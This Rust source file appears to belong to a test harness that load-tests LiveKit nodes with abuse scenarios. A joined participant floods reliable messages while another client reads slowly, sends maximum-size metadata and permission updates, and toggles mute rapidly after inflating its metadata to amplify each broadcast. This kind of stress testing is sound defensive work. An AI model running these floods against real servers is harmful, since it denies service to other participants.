//! Attacks by a participant that has joined the call.

use std::time::Duration;

use anyhow::{Context, Result};
use bytes::Bytes;
use livekit_protocol as proto;
use proto::signal_request::Message as Request;
use serde_json::json;
use testkit::client::{Client, Options};
use testkit::token;
use tokio::time::{Instant, sleep, timeout};

use super::{Counter, Target, at_least};
use crate::abuse::attacker_address;
use crate::abuse::call::ROOM;

async fn join(number: u32, node: &Target, identity: &str) -> Result<Client> {
    let grants = json!({ "canUpdateOwnMetadata": true });
    let token = token::join(ROOM, identity, &grants);
    let mut options = Options::new(&format!("http://{}", node.http), token);
    options.bind = format!("{}:0", attacker_address(number));
    Client::connect(options).await
}

/// Maximum number of bytes buffered in the sender's data channel.
const BUFFERED_MAX: usize = 64 * 1024;
/// Number of messages sent between checks of the buffered amount.
const BURST: usize = 50;
/// Duration of each pause of the slow-reading participant, which blocks its async runtime.
const READER_BLOCK_TIME: Duration = Duration::from_millis(400);
const READER_RUN_TIME: Duration = Duration::from_millis(20);

/// Floods the room with small reliable messages while another participant reads slowly.
pub(super) async fn fast_sender(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let [first, second, ..] = nodes else {
        anyhow::bail!("two nodes are needed");
    };
    let reader = *second;
    std::thread::spawn(move || -> Result<()> {
        let runtime = tokio::runtime::Builder::new_current_thread()
            .enable_all()
            .build()?;
        runtime.block_on(async {
            let _client = join(2, &reader, "slow-reader").await?;
            loop {
                sleep(READER_RUN_TIME).await;
                std::thread::sleep(READER_BLOCK_TIME);
            }
        })
    });
    let sent = Counter::default();
    let end = Instant::now() + time;
    let mut sessions = 0;
    while Instant::now() < end {
        let Ok(client) = join(1, first, "fast-sender").await else {
            sleep(Duration::from_millis(200)).await;
            continue;
        };
        sessions += 1;
        while Instant::now() < end && client.is_connected() {
            if client.waiting_bytes().await > BUFFERED_MAX {
                sleep(Duration::from_millis(1)).await;
                continue;
            }
            for _ in 0..BURST {
                if client.send(&[0; 8], "flood", true).await.is_err() {
                    break;
                }
                sent.add(1);
            }
        }
    }
    Ok(vec![
        at_least(&sent, 1_000, "reliable messages")?,
        format!("in {sessions} sessions"),
    ])
}

/// Floods a node with participant updates, each as large as LiveKit allows.
pub(super) async fn large_writes(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let node = nodes.first().context("a node")?;
    let changes = Counter::default();
    let bytes = Counter::default();
    let end = Instant::now() + time;
    let mut sessions = 0;
    while Instant::now() < end {
        let Ok(client) = join(1, node, "writer").await else {
            sleep(Duration::from_millis(200)).await;
            continue;
        };
        sessions += 1;
        for number in 0_u32.. {
            let (change, size) = large_change(number);
            let request = timeout(
                end.saturating_duration_since(Instant::now()),
                client.request(change),
            );
            if !matches!(request.await, Ok(Ok(()))) {
                break;
            }
            changes.add(1);
            bytes.add(size);
        }
    }
    Ok(vec![
        at_least(&changes, 5, "large changes")?,
        format!("{} MB", bytes.get() / 1_000_000),
        format!("in {sessions} sessions"),
    ])
}

/// Returns a large participant update that is unique to `number`, and its size in bytes.
fn large_change(number: u32) -> (Request, usize) {
    let text = |length: usize| format!("{number:08}").repeat(length / 8);
    match number % 3 {
        0 => {
            let permissions = (0..200).map(|one| proto::TrackPermission {
                participant_identity: format!("{one}-{}", text(1000)),
                all_tracks: true,
                ..Default::default()
            });
            let permission = proto::SubscriptionPermission {
                all_participants: false,
                track_permissions: permissions.collect(),
            };
            (Request::SubscriptionPermission(permission), 200_000)
        }
        1 => {
            let update = proto::UpdateParticipantMetadata {
                metadata: text(100_000),
                request_id: number,
                ..Default::default()
            };
            (Request::UpdateMetadata(update), 100_000)
        }
        _ => {
            let attributes = (0..50).map(|one| (format!("key-{one}"), text(1000)));
            let update = proto::UpdateParticipantMetadata {
                attributes: attributes.collect(),
                request_id: number,
                ..Default::default()
            };
            (Request::UpdateMetadata(update), 50_000)
        }
    }
}

/// Size of the attacker's participant metadata in the `MuteFlood` scenario.
const METADATA_BYTES: usize = 60_000;

/// Mutes and unmutes a track as fast as possible, as a participant with large metadata.
pub(super) async fn mute_flood(nodes: &[Target], time: Duration) -> Result<Vec<String>> {
    let node = nodes.first().context("a node")?;
    let changes = Counter::default();
    let end = Instant::now() + time;
    let mut sessions = 0;
    while Instant::now() < end {
        let Ok(client) = join(1, node, "mute").await else {
            sleep(Duration::from_millis(200)).await;
            continue;
        };
        sessions += 1;
        // Set large metadata first to amplify the attack: each mute broadcasts the full
        // `ParticipantInfo`.
        let update = proto::UpdateParticipantMetadata {
            metadata: "a".repeat(METADATA_BYTES),
            ..Default::default()
        };
        client.request(Request::UpdateMetadata(update)).await?;
        let (info, track) = client.publish("mute", "audio/opus").await?;
        for number in 0_u32..20 {
            let payload = Bytes::from_static(&[0xf8; 80]);
            track.write(number * 960, false, payload).await?;
            sleep(Duration::from_millis(20)).await;
        }
        for number in 0_u32.. {
            let change = Request::Mute(proto::MuteTrackRequest {
                sid: info.sid.clone(),
                muted: number.is_multiple_of(2),
            });
            let request = timeout(
                end.saturating_duration_since(Instant::now()),
                client.request(change),
            );
            if !matches!(request.await, Ok(Ok(()))) {
                break;
            }
            changes.add(1);
        }
    }
    Ok(vec![
        at_least(&changes, 1_000, "changes of a mute state")?,
        format!("in {sessions} sessions"),
    ])
}
